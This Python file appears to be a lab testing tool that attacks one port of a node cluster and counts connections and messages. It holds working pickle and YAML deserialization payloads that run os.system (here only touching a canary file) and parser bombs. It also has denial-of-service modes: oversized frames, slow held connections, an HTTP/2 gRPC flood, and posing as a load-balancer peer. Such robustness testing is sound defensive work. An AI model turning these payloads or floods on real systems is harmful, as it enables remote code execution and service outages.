"""Sends hostile bytes to one port of a lab, and prints counts of its connections and messages as a JSON line."""

import argparse
import asyncio
import json
import os
import pickle
import random
import struct
import sys
import zlib
from collections.abc import Iterator
from contextlib import suppress

from h2.config import H2Configuration
from h2.connection import H2Connection

from gale.rpc.v1 import node_pb2

KINDS = ("bytes", "gadgets", "oversize", "silence", "slow", "say", "flood")
LENGTH = struct.Struct(">I")
PREFACE = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n"
SETTINGS = bytes([0, 0, 0, 4, 0, 0, 0, 0, 0])
MAX_FRAME_BYTES = 2_000
CONCURRENCY = 16
OVERSIZE = 64 << 20
CHUNK = bytes(1 << 16)


class Execute:
    """Unpickling an Execute creates the canary file, which proves that the receiver ran the sender's code."""

    def __init__(self, canary: str) -> None:
        self._canary = canary

    def __reduce__(self) -> tuple[object, tuple[str]]:
        return os.system, (f"touch {self._canary}",)


def frame(content: bytes) -> bytes:
    return LENGTH.pack(len(content)) + content


def gadgets(canary: str) -> Iterator[bytes]:
    """Yield well-known payloads that make a careless parser execute code or exhaust its memory, in each framing."""
    bombs = [pickle.dumps(Execute(canary), protocol) for protocol in range(pickle.HIGHEST_PROTOCOL + 1)]
    bombs += [b"cos\nsystem\n(S'touch " + canary.encode() + b"'\ntR."]
    bombs += [f"!!python/object/apply:os.system ['touch {canary}']\n".encode()]
    bombs += [b"[" * 100_000, b'{"a":' * 50_000, zlib.compress(bytes(64 << 20))]
    # These are protobuf messages with endless lengths and deep nesting.
    bombs += [b"\x0a" + b"\xff" * 9 + b"\x01", b"\x0a\x80" * 30_000]
    for bomb in bombs:
        packed = zlib.compress(bomb)
        yield bomb
        yield frame(bomb)
        yield frame(packed)
        yield struct.pack("<i", len(packed)) + packed  # The Raft library frames its own messages like this.
        yield frame(b"\x00" + bomb)
        yield PREFACE + SETTINGS + http2_data(b"\x00" + LENGTH.pack(len(bomb)) + bomb)


def http2_data(content: bytes) -> bytes:
    return len(content[:16_000]).to_bytes(3, "big") + bytes([0, 1, 0, 0, 0, 1]) + content[:16_000]


def noise(count: int, rng: random.Random) -> Iterator[bytes]:
    """Yield random bytes in turn without a frame, in a valid frame, with a false length, and after an HTTP/2
    preface."""
    for number in range(count):
        content = rng.randbytes(rng.randrange(1, MAX_FRAME_BYTES))
        match number % 4:
            case 0:
                yield content
            case 1:
                yield frame(content)
            case 2:
                yield LENGTH.pack(rng.randrange(1 << 32)) + content
            case _:
                yield PREFACE + SETTINGS + content


class Attack:
    """An Attack opens connections to one port, and counts them and the messages that it sends.

    If `hello` is not empty, it is a load balancer's first Raft frame, which is sent first in order to pose as that
    peer.
    """

    def __init__(self, at: str, hello: bytes) -> None:
        self._ip, _, port = at.rpartition(":")
        self._port = int(port)
        self._hello = frame(hello) if hello else b""
        self.sent = 0
        self.connected = 0
        self.refused = 0

    async def send(self, contents: Iterator[bytes]) -> None:
        """Send each message on a connection of its own, several at a time."""
        await asyncio.gather(*(self._send(contents) for _ in range(CONCURRENCY)))

    async def _send(self, contents: Iterator[bytes]) -> None:
        for content in contents:
            with suppress(OSError, TimeoutError):
                async with asyncio.timeout(2):
                    reader, writer = await asyncio.open_connection(self._ip, self._port)
                    self.connected += 1
                    with suppress(OSError):
                        # With unsent bytes, asyncio would send the EOF later, and log the error after a reset.
                        writer.transport.set_write_buffer_limits(0)
                        writer.write(self._hello + content)
                        await writer.drain()
                        self.sent += 1
                        writer.write_eof()
                        while await reader.read(1 << 16):
                            pass
                    writer.transport.abort()

    async def oversize(self) -> None:
        """Announce a huge frame, and keep sending it for as long as the receiver reads."""
        with suppress(OSError, TimeoutError):
            async with asyncio.timeout(10):
                _, writer = await asyncio.open_connection(self._ip, self._port)
                self.connected += 1
                writer.write(self._hello + LENGTH.pack(OVERSIZE))
                for _ in range(OVERSIZE // len(CHUNK)):
                    writer.write(CHUNK)
                    await writer.drain()
                    self.sent += 1
                writer.transport.abort()

    async def hold(self, count: int, seconds: float, drip: bool) -> None:
        """Hold many connections open without sending anything or, with `drip`, with one byte every half second."""
        deadline = asyncio.get_running_loop().time() + seconds

        async def hold_connection() -> None:
            while asyncio.get_running_loop().time() < deadline:
                try:
                    async with asyncio.timeout(2):
                        reader, writer = await asyncio.open_connection(self._ip, self._port)
                except (OSError, TimeoutError):
                    self.refused += 1
                    await asyncio.sleep(0.5)
                    continue
                self.connected += 1
                with suppress(OSError):
                    while asyncio.get_running_loop().time() < deadline and not reader.at_eof():
                        if drip:
                            writer.write(b"\x00")
                            self.sent += 1
                        with suppress(TimeoutError):
                            async with asyncio.timeout(0.5):
                                await reader.read(1 << 16)
                writer.transport.abort()
                await asyncio.sleep(0.5)  # A rejected client tries again, but not as fast as it can.

        await asyncio.gather(*(hold_connection() for _ in range(count)))

    async def send_as_peer(self, frames: list[bytes], seconds: float) -> None:
        """Pose as a load balancer: send its first frame, and then these frames."""
        reader, writer = await asyncio.open_connection(self._ip, self._port)
        self.connected += 1
        writer.write(self._hello)
        for content in frames:
            writer.write(frame(content))
            self.sent += 1
        with suppress(OSError, TimeoutError):
            async with asyncio.timeout(seconds):
                while await reader.read(1 << 16):
                    pass
        writer.transport.abort()

    async def flood(self, name: str, rate: float, seconds: float) -> None:
        """Send checks in the name of one node, at `rate` per second or as fast as flow control allows."""
        check = node_pb2.Check(node=name, weight=1, reports_to=3, condition=node_pb2.CONDITION_SERVING)
        packed = check.SerializeToString()
        message = b"\x00" + LENGTH.pack(len(packed)) + packed
        reader, writer = await asyncio.open_connection(self._ip, self._port)
        self.connected += 1
        http = H2Connection(H2Configuration(client_side=True))
        http.initiate_connection()
        path = "/gale.v1.NodeService/Checks"
        pseudo = [(":method", "POST"), (":scheme", "http"), (":path", path), (":authority", self._ip)]
        http.send_headers(1, [*pseudo, ("content-type", "application/grpc")])
        began_s = asyncio.get_running_loop().time()
        with suppress(OSError):
            while (elapsed_s := asyncio.get_running_loop().time() - began_s) < seconds and not reader.at_eof():
                window = min(http.local_flow_control_window(1), http.max_outbound_frame_size)
                count = min(window // len(message), int(rate * elapsed_s) - self.sent)
                if count > 0:
                    http.send_data(1, message * count)
                    self.sent += count
                writer.write(http.data_to_send())
                await writer.drain()
                with suppress(TimeoutError):
                    async with asyncio.timeout(0.0 if count > 0 else 0.002):
                        self._acknowledge(http, await reader.read(1 << 18))
        writer.transport.abort()

    def _acknowledge(self, http: H2Connection, received: bytes) -> None:
        """Acknowledge the received data, so that HTTP/2 flow control lets the server continue."""
        for event in http.receive_data(received):
            length = getattr(event, "flow_controlled_length", 0)
            if length:
                http.acknowledge_received_data(length, 1)


async def attack(options: argparse.Namespace) -> Attack:
    """Run the kind of attack that the command line selects.

    `canary` is a file that is created if any payload is executed. `hello` and the comma-separated `frames` are
    hexadecimal. `name` and `rate` are the node and the checks per second of a flood.
    """
    attacker = Attack(options.at, bytes.fromhex(options.hello))
    match options.kind:
        case "bytes":
            await attacker.send(noise(options.count, random.Random(options.seed)))
        case "gadgets":
            await attacker.send(gadgets(options.canary))
        case "oversize":
            await asyncio.gather(*(attacker.oversize() for _ in range(options.count)))
        case "silence" | "slow":
            await attacker.hold(options.count, options.seconds, drip=options.kind == "slow")
        case "say":
            await attacker.send_as_peer(
                [bytes.fromhex(content) for content in options.frames.split(",")], options.seconds
            )
        case "flood":
            await attacker.flood(options.name, options.rate, options.seconds)
    return attacker


def main() -> None:
    parser = argparse.ArgumentParser()
    parser.add_argument("--kind", choices=KINDS, required=True)
    parser.add_argument("--at", required=True)
    parser.add_argument("--count", type=int, default=1)
    parser.add_argument("--seconds", type=float, default=3.0)
    parser.add_argument("--canary", default="/nowhere")
    parser.add_argument("--hello", default="")
    parser.add_argument("--frames", default="")
    parser.add_argument("--name", default="")
    parser.add_argument("--rate", type=float, default=0.0)
    parser.add_argument("--seed", type=int, default=1)
    finished = asyncio.run(attack(parser.parse_args()))
    sys.stdout.write(
        json.dumps({"sent": finished.sent, "connected": finished.connected, "refused": finished.refused}) + "\n"
    )


if __name__ == "__main__":
    main()
